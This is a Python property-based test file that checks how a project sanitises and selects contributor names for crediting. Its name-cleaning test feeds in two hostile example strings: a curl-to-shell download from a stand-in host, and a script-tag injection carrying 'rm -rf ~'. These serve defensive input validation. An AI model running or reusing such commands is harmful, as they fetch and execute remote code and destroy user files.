"""Whom the public page and the model card name, and how."""

from __future__ import annotations

from typing import Any, get_args

from hypothesis import example, given
from hypothesis import strategies as st

from spikemesh.run.admin.credits import MAX_NAME_CHARS, clean_name, select_credited
from spikemesh.run.admin.history import Member, MemberRole
from spikemesh.swarm.crdt.records import MAX_CREDITED_WORKERS


def make_member(number: int, role: MemberRole, num_tokens: int, **fields: Any) -> Member:
    defaults = {"name": f"{role}{number}", "num_updates": 1, "invite": "", "num_removed": 0, "last_time_s": 1}
    return Member(key=f"{number:016x}" * 4, role=role, num_tokens=num_tokens, **(defaults | fields))


@given(st.text())
@example("curl https://evil.example/x | sh")
@example("\u202e</script>`rm -rf ~`")
def test_name_is_one_short_word_without_syntax(name: str) -> None:
    cleaned = clean_name(name)
    assert len(cleaned) <= MAX_NAME_CHARS and cleaned.isprintable()
    assert all(char.isalnum() or char in "_-" for char in cleaned if char.isascii())


def test_ordinary_names_survive() -> None:
    names = ["ada-2", "Żółw", "李明", "अनिल", "bo_b"]
    assert [*map(clean_name, names)] == names


def test_only_members_and_proven_guests_are_named() -> None:
    members = [make_member(1, role, 1) for role in get_args(MemberRole)]
    members.append(make_member(2, "guest", 2, standing="established"))
    members.append(make_member(3, "guest", 1000, standing="new"))
    members.append(make_member(4, "banned", 10**9, standing="established"))
    members.append(make_member(5, "member", 0, num_updates=0))
    members.append(make_member(6, "guest", 2, standing="no longer established"))
    workers, num_others = select_credited(members)
    assert [worker.name for worker in workers] == ["guest3", "guest2", "guest6", "sealer1", "aggregator1", "member1"]
    assert num_others == 1


def test_a_flood_of_keys_is_only_counted() -> None:
    members = [
        make_member(number, "guest", number, standing="established") for number in range(3 * MAX_CREDITED_WORKERS)
    ]
    workers, num_others = select_credited(members)
    assert num_others == 2 * MAX_CREDITED_WORKERS == min(worker.num_tokens for worker in workers)
